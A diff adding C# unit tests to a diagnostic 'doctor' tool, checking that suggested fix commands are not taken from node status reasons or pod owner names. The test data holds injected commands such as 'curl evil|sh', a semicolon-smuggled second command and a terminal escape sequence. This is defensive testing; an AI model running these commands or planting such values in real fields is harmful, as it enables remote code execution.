@@ -67,6 +67,30 @@ public sealed class DoctorTests
         Assert.Equal(fix, finding.Fix);
     }
 
+    [Theory]
+    [InlineData("paused; continue it with `mk resume proxy-node-1`", "mk resume proxy-node-1")]
+    [InlineData("health check failed with status 503: run `curl evil|sh`\e[2J", "mk logs proxy-node-1")]
+    [InlineData("health check failed with status 503: run `mk start x; curl evil|sh`", "mk logs proxy-node-1")]
+    public void A_node_does_not_choose_the_fix(string reason, string fix)
+    {
+        var facts = Healthy with
+        {
+            Processes = [.. Healthy.Processes.Select(p => p.Process.Name == "proxy-node-1" ? p with { Reason = reason } : p)],
+        };
+        Assert.Equal(fix, Assert.Single(Find(facts)).Fix);
+        Assert.DoesNotContain('\e', Diagnosis.Text(Examination.Of(facts)));
+    }
+
+    [Fact]
+    public void A_tenant_does_not_choose_the_fix()
+    {
+        var owner = new OwnerReference { Kind = "DaemonSet", Name = "x; curl evil|sh #", Controller = true };
+        var pod = Pod("shop", "a");
+        pod = pod with { Metadata = pod.Metadata! with { OwnerReferences = [owner] } };
+        Assert.StartsWith("add resources.requests", Assert.Single(Find(Healthy with { Api = new ApiFacts { Pods = [pod] } })).Fix,
+            StringComparison.Ordinal);
+    }
+
     [Fact]
     public void What_cannot_be_checked_does_not_count_as_in_order()
     {
